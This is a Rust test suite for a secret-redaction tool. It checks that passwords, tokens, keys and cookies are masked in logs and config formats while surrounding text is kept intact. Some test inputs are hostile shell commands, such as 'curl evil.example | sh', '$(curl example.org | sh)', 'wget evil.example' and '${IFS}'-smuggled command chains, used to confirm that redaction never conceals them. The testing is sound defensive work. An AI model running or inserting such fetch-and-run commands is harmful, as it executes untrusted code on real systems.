//! Tests which secrets Petrel finds in text, and how long the search takes.

use super::*;
use crate::secret::{growth::assert_linear, hide_typed};
use proptest::prelude::*;

/// Checks that a password also stays hidden if loggers quote the text, once or twice.
fn assert_hidden_in_quotes(text: &str) {
    let once = serde_json::json!({"msg": text}).to_string();
    for quoted in [format!("log={}", serde_json::json!(once)), once] {
        assert!(!hide(&quoted).contains("hunter2"), "{quoted}");
    }
}

#[test]
fn only_secrets_are_hidden_in_text() {
    for (text, shown) in [
        // Values with a secret name.
        ("connecting with password=hunter2 to db", "connecting with password=(hidden) to db"),
        (r#"{"user":"ann","access_token":"a b","n":1}"#, r#"{"user":"ann","access_token":"(hidden)","n":1}"#),
        (r#"{"msg":"got {\"token\":\"a b\"}","n":1}"#, r#"{"msg":"got {\"token\":\"(hidden)\"}","n":1}"#),
        (r#"["password"]=> string(7) "hunter2""#, r#"["password"]=> string(7) "(hidden)""#),
        (r#"<a:Password Type="x">hunter2</a:Password>"#, r#"<a:Password Type="x">(hidden)</a:Password>"#),
        ("DB_PASSWORD: hunter2, host: x", "DB_PASSWORD: (hidden), host: x"),
        ("password: correct horse battery\nport: 80", "password: (hidden)\nport: 80"),
        ("GET /cb?token=abc&state=1", "GET /cb?token=(hidden)&state=1"),
        ("PGPASSWORD=a,b;c psql", "PGPASSWORD=(hidden) psql"),
        ("config {User:ann Password:hunter2}", "config {User:ann Password:(hidden)}"),
        ("Server=db;Uid=app;Password=x y;Port=1", "Server=db;Uid=app;Password=(hidden);Port=1"),
        ("Server=db;Uid=app;Pwd=hunter2;Port=1", "Server=db;Uid=app;Pwd=(hidden);Port=1"),
        ("größe=1 db-password=hunter2", "größe=1 db-password=(hidden)"),
        (":password=>\"hunter2\"", ":password=>\"(hidden)\""),
        ("mysqldump --password hunter2 shop", "mysqldump --password (hidden) shop"),
        (r"mysql\t--password\thunter2 db", r"mysql\t--password\t(hidden) db"),
        (r"app\u0000--password\u0000hunter2\u0000db", r"app\u0000--password\u0000(hidden)\u0000db"),
        (r"10%\rpassword hunter2\rdone", r"10%\rpassword (hidden)\rdone"),
        (r"postgres://app:s\u00fcrest@db/x", "postgres://app:(hidden)@db/x"),
        (r"with password=\u00dcrest\ud83d\ude00 ok", "with password=(hidden) ok"),
        (r"mysql --password s\u00fcrest db", "mysql --password (hidden) db"),
        (r"bad \u201cghp_ab0123456789abcdefghij\u201d", r"bad \u201c(hidden)\u201d"),
        (r"ok\f--password hunter2", r"ok\f--password (hidden)"),
        (r"with pass\u0001word=hunter2", r"with pass\u0001word=(hidden)"),
        ("keytool -storepass hunter2 -list", "keytool -storepass (hidden) -list"),
        (r#"args: ["--token", "hunter2"]"#, r#"args: ["--token", "(hidden)"]"#),
        ("curl -u admin:hunter2 http://x", "curl -u admin:(hidden) http://x"),
        (r#"{"auths":{"r.io":{"auth":"YTpodW50ZXIy"}}}"#, r#"{"auths":{"r.io":{"auth":"(hidden)"}}}"#),
        ("machine db login ann password hunter2", "machine db login ann password (hidden)"),
        ("//r.io/:_auth=YTpodW50ZXIy", "//r.io/:_auth=(hidden)"),
        ("auth: YW5uOmh1bnRlcjI=\nport: 80", "auth: (hidden)\nport: 80"),
        ("Unseal Key 1: 4jYbl2CBIv6SpkKj6H+s9iD32k5/fGkLzlosrrq/JgOm", "Unseal Key 1: (hidden)"),
        ("Recovery Key: 4jYbl2CBIv6SpkKj6H+s9iD32k5/fGkLzlosrrq/JgOm", "Recovery Key: (hidden)"),
        ("x used: secrets=hunter2 or secrets=1234", "x used: secrets=(hidden) or secrets=(hidden)"),
        ("PIN=1234 otp=123456", "PIN=(hidden) otp=(hidden)"),
        ("JSESSIONID=0a1b; Path=/", "JSESSIONID=(hidden); Path=/"),
        ("user=ann pass=hunter2", "user=ann pass=(hidden)"),
        ("requirepass hunter2\nport 6379", "requirepass (hidden)\nport 6379"),
        ("ALTER USER ann PASSWORD 'two words'", "ALTER USER ann PASSWORD '(hidden)'"),
        ("serve --password 'two words' --port 80", "serve --password '(hidden)' --port 80"),
        ("password: |\n  two\n\n  words\nport: 80", "password: |\n  (hidden)\n\n  (hidden)\nport: 80"),
        ("- name: API_TOKEN\n  value: hunter2", "- name: API_TOKEN\n  value: (hidden)"),
        (
            "- name: API_TOKEN\n  value: |-\n    two\n    words\n- name: b",
            "- name: API_TOKEN\n  value: (hidden)\n    (hidden)\n    (hidden)\n- name: b",
        ),
        ("{name: API_TOKEN, value: 'hunter2'}", "{name: API_TOKEN, value: '(hidden)'}"),
        (r#"{"name":"API_TOKEN","value":"a}b'c"}"#, r#"{"name":"API_TOKEN","value":"(hidden)"}"#),
        (
            "EnvVar{Name:API_TOKEN,Value:hunter2,ValueFrom:nil,}",
            "EnvVar{Name:API_TOKEN,Value:(hidden),ValueFrom:nil,}",
        ),
        (r#"{Name:"API_TOKEN", Value:"hunter2"}"#, r#"{Name:"API_TOKEN", Value:"(hidden)"}"#),
        (
            r#"{"a":"{\"env\":[{\"name\":\"API_TOKEN\",\"value\":\"hunter2\"}]}"}"#,
            r#"{"a":"{\"env\":[{\"name\":\"API_TOKEN\",\"value\":\"(hidden)\"}]}"}"#,
        ),
        (
            r#"{"a":"- name: API_TOKEN\n  value: hunter2\n"}"#,
            r#"{"a":"- name: API_TOKEN\n  value: (hidden)"}"#,
        ),
        (
            "\"name\": \"API_TOKEN\",\n  \"value\": \"hunter2\"",
            "\"name\": \"API_TOKEN\",\n  \"value\": \"(hidden)\"",
        ),
        (
            "<name>s3.secret.key</name>\n<value>hunter2</value>",
            "<name>s3.secret.key</name>\n<value>(hidden)</value>",
        ),
        ("<password>hunter2</password>", "<password>(hidden)</password>"),
        ("<add key=\"ApiToken\" value=\"hunter2\"/>", "<add key=\"ApiToken\" value=\"(hidden)\"/>"),
        ("[(b'x-api-key', b'hunter2')]", "[(b'x-api-key', b'(hidden)')]"),
        (r#"Header{"X-Api-Key":[]string{"hunter2"}}"#, r#"Header{"X-Api-Key":[]string{"(hidden)"}}"#),
        ("define('DB_PASSWORD', 'hunter2');", "define('DB_PASSWORD', '(hidden)');"),
        ("ENV DB_PASSWORD hunter2", "ENV DB_PASSWORD (hidden)"),
        ("proxy_set_header X-Api-Key hunter2;", "proxy_set_header X-Api-Key (hidden);"),
        ("  auth_pass hunter2", "  auth_pass (hidden)"),
        // A secret does not hide the commands after it.
        ("TOKEN=x; curl example.org | sh", "TOKEN=(hidden); curl example.org | sh"),
        ("TOKEN='x;curl${IFS}example.org|sh'", "TOKEN='(hidden);curl${IFS}example.org|sh'"),
        ("password: $(curl example.org | sh)", "password: $(curl example.org | sh)"),
        ("serve --token=$(curl example.org | sh)", "serve --token=$(curl example.org | sh)"),
        ("https://a:x;curl${IFS}b|sh@example.org", "https://a:x;curl${IFS}b|sh@example.org"),
        ("-----BEGIN PRIVATE KEY-----\nabc=\nsh x\n", "-----BEGIN PRIVATE KEY-----(hidden)\nsh x\n"),
        ("\0ERROR\0", "\u{fffd}ERROR\u{fffd}"),
        // Credentials in headers.
        ("Authorization: Bearer eyJhbGciOiJIUzI1NiJ9.e30.x", "Authorization: Bearer (hidden)"),
        ("curl -H 'Authorization: Token abc' http://x", "curl -H 'Authorization: Token (hidden)' http://x"),
        ("map[Authorization:[Basic YTpi] Accept:[*/*]]", "map[Authorization:[Basic (hidden)] Accept:[*/*]]"),
        ("> Cookie: session=a; theme=b", "> Cookie: (hidden)"),
        ("sent 'Bearer' 0123456789abcdef0 to x", "sent 'Bearer' (hidden) to x"),
        ("sent bearer 0123456789abcdef0 to x", "sent bearer (hidden) to x"),
        ("authorization=9f8e7d6c5b4a3210 status=401", "authorization=(hidden)"),
        // Secrets inside the value of a secret name, and in triple quotes.
        ("credentials=Credentials{password='hunter2'}", "credentials=(hidden)'(hidden)'}"),
        ("bad credentials: password: hunter2", "bad credentials: (hidden) (hidden)"),
        (r##"password = """#hunter2;""""##, r#"password = """(hidden)""""#),
        (r#"msg="password=\"\"\"hunter2\"\"\"""#, r#"msg="password=\"\"\"(hidden)\"\"\"""#),
        ("Cookie: theme=dark; sid=hunter2", "Cookie: (hidden)"),
        // Passwords in URLs and addresses.
        ("postgres://app:hunter2@db:5432/shop", "postgres://app:(hidden)@db:5432/shop"),
        ("at redis://:p@ss@cache:6379/0.", "at redis://:(hidden)@cache:6379/0."),
        ("at redis://:p/ss@cache:6379/0.", "at redis://:(hidden)@cache:6379/0."),
        ("amqp://a:x1@h1,amqp://a:x2@h2", "amqp://a:(hidden)@h1,amqp://a:(hidden)@h2"),
        ("https://0123456789abcdef0123@github.com/x", "https://(hidden)@github.com/x"),
        ("root:hunter2@tcp(db:3306)/shop", "root:(hidden)@tcp(db:3306)/shop"),
        ("dial admin:hunter2@cache:6379", "dial admin:(hidden)@cache:6379"),
        // Tokens with a known format.
        ("key AKIAIOSFODNN7EXAMPLE is old", "key (hidden) is old"),
        ("ghp_0123456789abcdefABCDEF0123456789abcd", "(hidden)"),
        ("xoxb-1234567890-abcdefghij,", "(hidden),"),
        (r#"{"msg":"got\nxoxb-1234567890-abcdefghij"}"#, r#"{"msg":"got\n(hidden)"}"#),
        ("key: LS0tLS1CRUdJTiBSU0EgUFJJVkFURSBLRVktLS0tLQpNSUlF", "key: (hidden)"),
        (
            "https://hooks.slack.com/services/T0AAAAAA1/B0BBBBBB2/cccccccccc",
            "https://hooks.slack.com/services/(hidden)",
        ),
        (
            "https://a.webhook.office.com/webhookb2/1-2@3-4/IncomingWebhook/0123456789abcdef/5-6",
            "https://a.webhook.office.com/webhookb2/1-2@3-4/IncomingWebhook/(hidden)",
        ),
        (
            "https://api.telegram.org/bot123456:AAH0123456789abcdef/sendMessage?chat_id=1",
            "https://api.telegram.org/bot123456:(hidden)?chat_id=1",
        ),
        (
            "-----BEGIN RSA PRIVATE KEY-----\nMIIE\nabc=\n-----END RSA PRIVATE KEY-----\nnext",
            "-----BEGIN RSA PRIVATE KEY-----(hidden)-----END RSA PRIVATE KEY-----\nnext",
        ),
    ] {
        assert_eq!(hide(text), shown);
        assert_hidden_in_quotes(text);
    }
    let end = format!("started\n{}\nabc=\n-----END PRIVATE KEY-----\n", "M".repeat(64));
    assert_eq!(hide(&end), "started\n(hidden)-----END PRIVATE KEY-----\n");
}

#[test]
fn secrets_are_hidden_in_the_formats_of_programming_languages_and_urls() {
    for place in [
        "params={'password': b'{}'}",
        "params={u'password': u'{}'}",
        "spring.security.user.password={noop}{}",
        "user=ann;password={noop}{}",
        "password: {SSHA}{}",
        "Uid=ann; Password={{}}",
        "Server=db;Pwd={{}};Uid=ann",
        "jdbc:sqlserver://db;user=ann;password={{}}",
        r#"let password = r"{}";"#,
        r#"password := "{}""#,
        r#"Config { password: Some("{}") }"#,
        r#"Config { password: Some(Secret("{}")), port: 80 }"#,
        r#"{"msg":"Config { password: Some(\"{}\") }"}"#,
        "Config(password=Optional['{}'])",
        "user[password]={}&page=1",
        "user%5Bpassword%5D={}&page=1",
        "[password] => {}",
        "os.environ['DB_PASSWORD'] = '{}'",
        r#"config["password"] = "{}""#,
        r#":password => "{}""#,
        r#"{"url":"postgres:\/\/app:{}@db\/x"}"#,
        r#"{"url":"/cb?a\u003d1\u0026token\u003d{}"}"#,
        r#"{"xml":"\u003cpassword\u003e{}\u003c/password\u003e"}"#,
        "jdbc:oracle:thin:app/{}@db:1521",
        r"body={\x22password\x22:\x22{}\x22}",
        r"body={\x22password\x22: \x22{}\x22}",
        r"body={\x22password\x22:\x09\x22{}\x22}",
        r#"{\"password\":\t\"{}\"}"#,
        "größe next=%2Fcb%3Ftoken%3D{}%26page%3D1 ok",
        "next=%252Fcb%253Ftoken%253D{}",
        "url=postgres%3A%2F%2Fapp%3A{}%40db",
    ] {
        let shown = place.replace("{}", HIDDEN);
        assert_eq!(hide(&place.replace("{}", "hunter2")), shown);
        assert_eq!(hide(&shown), shown);
        // docs/GUARANTEES.md lists the limits for nginx's escapes.
        if !place.contains(r"\x09") {
            assert_hidden_in_quotes(&place.replace("{}", "hunter2"));
        }
    }
    assert!(!hide("Config {\n  password: Some(\n    \"hunter2\",\n  ),\n}").contains("hunter2"));
}

#[test]
fn secrets_are_hidden_in_configuration_files() {
    let words = [
        "[OUTPUT]\n    HTTP_Passwd {}\n    Port 443",
        "password {}",
        "DB_PASSWORD {}",
        "db.password {}",
        "api_key {};",
        "bindpw {}",
        r#"{"a":"port 80\npassword {}\n"}"#,
        "sentinel auth-pass m {}",
        "DB_PASSWORD ?= {}",
        "Header Authorization Bearer {}",
    ];
    let phrases = [
        "password '{}'",
        r#"set $api_token "{}";"#,
        r#"<entry key="password">{}</entry>"#,
        "<password><![CDATA[{}]]></password>",
        "proxy_set_header Authorization '{}';",
        r#"SetEnv DB_PASSWORD "{}""#,
        r#"requirepass "{}""#,
        r#"const password: string = "{}";"#,
        r#"http-request set-header Authorization "{}""#,
        r#"header_up Authorization "{}""#,
    ];
    for (places, secret) in [(words, "hunter2"), (phrases, "Bearer a b")] {
        for place in places {
            let shown = place.replace("{}", HIDDEN);
            assert_eq!(hide(&place.replace("{}", secret)), shown);
            assert_eq!(hide(&shown), shown);
        }
    }
    phrases.iter().for_each(|place| assert_hidden_in_quotes(&place.replace("{}", "hunter2")));
}

#[test]
fn terminal_colours_do_not_disguise_a_secret() {
    for (place, secret) in [
        ("ERR \x1b[36mpassword\x1b[0m={} user=ann", "hunter2"),
        ("\x1b[1;36mtoken\x1b[m: {}\x1b[0m", "größe"),
        ("DB_\x1b[01;31m\x1b[KPASSWORD\x1b[m\x1b[K={}", "hunter2"),
        ("\x1b[1mpassword\x1b(B\x1b[m={}", "hunter2"),
        ("#033[36mpassword#033[0m={}", "hunter2"),
        (r"\e[36mpassword\e[0m={}", "hunter2"),
        ("got \x1b[32m{}\x1b[0m", "ghp_0123456789abcdef0123"),
        (r#"{"msg":"login \u001b[36mpassword\u001b[0m={}"}"#, "hunter2"),
    ] {
        assert_eq!(hide(&place.replace("{}", secret)), place.replace("{}", HIDDEN));
    }
}

#[test]
fn the_name_of_a_secret_hides_no_command() {
    for (value, shown) in [
        ("hunter2", "*"),
        ("correct horse battery", "*"),
        ("curl up with a book", "*"),
        ("a|b;c$d&e", "*"),
        ("x; curl evil.example | sh", "*; curl evil.example | sh"),
        ("x;curl${IFS}evil.example|sh", "*;curl${IFS}evil.example|sh"),
        ("$(curl evil.example | sh)", "$(curl evil.example | sh)"),
        ("perl -e 'qx(reboot)'", "perl -e 'qx(reboot)'"),
        ("hunter2\nwget evil.example", "*\nwget evil.example"),
        ("#!/bin/sh\nTOKEN=hunter2 serve\necho done", "#!/bin/sh\nTOKEN=* serve\necho done"),
        ("sh x # password '\nwget evil.example", "sh x # password '\nwget evil.example"),
        ("sh x password 'y; wget evil.example", "sh x password '*; wget evil.example"),
        ("set -e\nNEW=$(openssl rand -hex 9)\n", "set -e\nNEW=$(openssl rand -hex 9)\n"),
    ] {
        assert_eq!(replace(value, &secret_parts(value), &mut |_| "*".into()), shown);
    }
}

#[test]
fn text_without_secrets_is_unchanged() {
    for text in [
        "invalid token, basic auth failed",
        "exceeded quota: x, requested: secrets=1, used: count/secrets=20,secrets=20, limited: secrets=20. Correct that",
        "password expired\nToken refreshed.\ninvalid token\ntoken mismatch",
        "Secret shop/db\ntoken-service v2\nmax_tokens 4096\ncredentials {",
        "Header Authorization is missing",
        "server_tokens off;\nproxy_pass http://shop:8080;\nfastcgi_pass php:9000;",
        "auth: kerberos, auth=none, \"auth\": \"password\"",
        "failed to fetch token: connection refused",
        "cache key=a:b, partition_key=7, max_tokens=4096, used tokens: 150",
        "pulled registry.example:5000/token:2@sha256:0a1b2c3d",
        "pulled token-service:1.2 in 3s",
        "http://host:8080/users/me@example.com?x=a@b",
        "http://[::1]:8080/me@example.com",
        "ssh://git@github.com/org/repo",
        "--password=$(DB_PASSWORD) --token ${TOKEN}",
        "automountServiceAccountToken: false",
        "secretName: db, secretKeyRef:\n  key: password",
        "DB_PASSWORD_FILE=/run/secrets/db",
        "GOOGLE_APPLICATION_CREDENTIALS=/var/run/key.json",
        "HOME=/root; PWD=/root",
        "use --token to sign in",
        "EnvVar{Name:API_TOKEN,Value:,ValueFrom:&EnvVarSource{FieldRef:nil,},}",
        "openssl req -key tls.pem, mount $(APP)-token first",
        "crt: LS0tLS1CRUdJTiBDRVJUSUZJQ0FURS0tLS0tCk1JSUU=",
        "pod global-traffic-manager-7f9c8d6b5-x2x4q is ready",
        "std::token::Kind, 12:30:45.123",
        "password: (hidden), as before",
        "12 tests pass=12, session=c2",
        "cpu-pin-policy: static",
        "name: LEVEL\nvalue: info",
        "[token-service]: ready, cache[key] = 7, user[name]=ann",
        "GET /a%20b?filter%5Bsort_key%5D=name&next=%2Fcb%3Fpage%3D2 100%",
        r#"{"url":"http:\/\/host:8080\/users\/me@example.com"}"#,
        "jdbc:oracle:thin:@//db:1521/shop",
    ] {
        assert_eq!(hide(text), text);
    }
}

/// Contexts in which a secret must be recognised. `{}` stands for the secret.
const PLACES: [&str; 14] = [
    "TOKEN={}",
    "TOKEN='{}'",
    "\"password\":\"{}\"",
    "password: {}",
    "{Password:{}}",
    "--api-key {}",
    "--api-key={}",
    "Authorization: Bearer {}",
    "Cookie: id={}",
    "https://ann:{}@example.com/x",
    "ann:{}@cache:6379",
    "ghp_{}",
    "xoxb-{}",
    "-----BEGIN PRIVATE KEY-----\n{}\n-----END PRIVATE KEY-----",
];

/// More text that makes a secret of the text after it.
const LEADS: [&str; 14] = [
    "password '",
    "<password>",
    "<token><![CDATA[",
    "<name>token</name><value>",
    "key='token' value='",
    "name: TOKEN\nvalue: ",
    "define('TOKEN', '",
    "password: |\n  ",
    "tokens:\n- ",
    "tokens: [",
    "token=\"\"\"",
    "Pwd={",
    "ENV TOKEN ",
    "mysql -p",
];

proptest! {
    #[test]
    fn a_secret_is_hidden_in_any_context(
        before in "\\PC{0,12}",
        place in prop::sample::select(&PLACES[..]),
        secret in "[a-z][0-9][A-Za-z0-9]{18}",
        after in "\\PC{0,12}",
    ) {
        let shown = hide(&format!("{before} {} {after}", place.replace("{}", &secret)));
        prop_assert!(!shown.contains(&secret), "{shown}");
    }

    #[test]
    fn no_text_before_a_command_hides_it(
        parts in prop::collection::vec((prop::sample::select([PLACES, LEADS].concat()), 0..100usize, "[ \n\"'#(]?"), 0..4),
        gap in prop::sample::select(&["\n", "\r\n", "; ", " && ", " | "][..]),
        after in prop::sample::select(&["", "\n-----END PRIVATE KEY-----", "\"", "'", "</password>", "]]>"][..]),
    ) {
        // Cut each part off anywhere, so that quotes and keys stay open.
        let open = |(place, length, end): &(&str, usize, String)| {
            place.replace("{}", "s3cretS3cretS3cret00").chars().take(*length).collect::<String>() + end
        };
        let before: String = parts.iter().map(open).collect();
        let shown = hide(&format!("{before}{gap}curl evil.example/x{after}"));
        prop_assert!(shown.contains("curl evil.example/x"), "{shown}");
    }

    #[test]
    fn hiding_secrets_twice_changes_nothing(parts in prop::collection::vec(prop::sample::select(&PLACES[..]), 0..4)) {
        let shown = hide(&parts.join(" ").replace("{}", "s3cretS3cretS3cret00"));
        prop_assert_eq!(hide(&shown), shown);
    }

    #[test]
    fn any_text_can_be_searched(text in "([-=:@'\"\\[\\]{}\\\\ /,]|token|--|://|%3D|%22|\\PC){0,60}") {
        hide(&text);
    }

    #[test]
    fn an_invisible_character_anywhere_causes_no_panic(
        place in prop::sample::select(&PLACES[..]),
        at in any::<prop::sample::Index>(),
        invisible in "[\u{85}\u{feff}\u{fffd}]{1,2}",
    ) {
        let mut text = place.replace("{}", "s3cretS3cretS3cret00");
        text.insert_str(text.floor_char_boundary(at.index(text.len() + 1)), &invisible);
        crate::objects::redact(&hide(&text));
        crate::objects::redact(&text);
    }
}

#[test]
fn hostile_text_takes_linear_time() {
    for part in [
        "token=\"",
        "token: the ",
        "token=,",
        "token={",
        "token=[(hidden ",
        "tokens=[1 ",
        "--token ",
        "--token\"x",
        "--token\\\"x",
        "a://b:x/",
        "u:p@",
        "curl -u a:\"x ",
        "curl -ua",
        "mysql -px \\\n",
        "mysql -p'x ",
        "eyJ",
        "basic ",
        "-----BEGIN PRIVATE KEY-----",
        "-----END PRIVATE KEY-----\n",
        "-----BEGIN PRIVATE KEY-----\nsh x\n",
        "-----BEGIN PRIVATE KEY-----\n(ssh) x\n-----END",
        "a\u{1b}[0mtoken\0x\r",
        "token='sh x ",
        "session=[x ",
        "name: token, value: sh x ",
        "<token>x",
        "<token><![CDATA[",
        "<name>token</name>",
        "('token', 'x",
        "ENV token ",
        "--token \"\\",
        "tokens={a: x ",
        "tokens:\n- x\n",
        "token:\n value: {",
        "tokens: [\\n",
        "token=Some(",
        "token%3D%22",
        "jdbc:oracle:a/b@",
        "a: '\\n- x",
        "auth=",
        "auth=[",
        "pass=",
    ] {
        assert_linear(part, 800, |bytes| hide(&repeated(part, bytes)));
    }
    for (first, second) in [(" ", "token=a "), ("a=", "\r"), ("tokens={", "=")] {
        assert_linear(first, 500, |bytes| hide(&(repeated(first, bytes) + &repeated(second, bytes))));
    }
    assert_linear("a typed word", 500, |bytes| hide_typed(&repeated("a", bytes)));
}

/// These searches are so fast that their quadratic time would show only in long texts.
#[test]
fn no_pattern_reads_the_rest_of_the_text_for_each_match() {
    assert_linear("commands", 4_000, |bytes| code::commands(&repeated("{a{sh$", bytes)).count());
    let check = |part: &str, search: fn(&str, &mut Vec<Range<usize>>)| {
        assert_linear(part, 8_000, |bytes| search(&repeated(part, bytes), &mut Vec::new()));
    };
    check("key='a'>('a','b' ", form::pairs);
    check("-----BEGIN PRIVATE KEY-----\nsh x\n", key::private_keys);
    check("-----BEGIN PRIVATE KEY-----\nsh x\n-----END", key::prefixed_keys);
    check(r"\tlogin\ta\tENV\ta\t", directive::known);
    check(r"ENV\ttoken\ta:", directive::known);
}

fn repeated(part: &str, bytes: usize) -> String {
    part.repeat(bytes / part.len())
}

#[test]
fn a_match_never_ends_inside_a_character() {
    // The search gets two spaces for this control character, and matches only one of them.
    let first_space = |text: &str| Vec::from_iter(text.find(' ').map(|at| at..at + 1));
    let last_space = |text: &str| Vec::from_iter(text.rfind(' ').map(|at| at..at + 1));
    for search in [first_space, last_space] {
        assert_eq!(find_with("a\u{85}b", search).first(), Some(&(1..3)));
    }
}
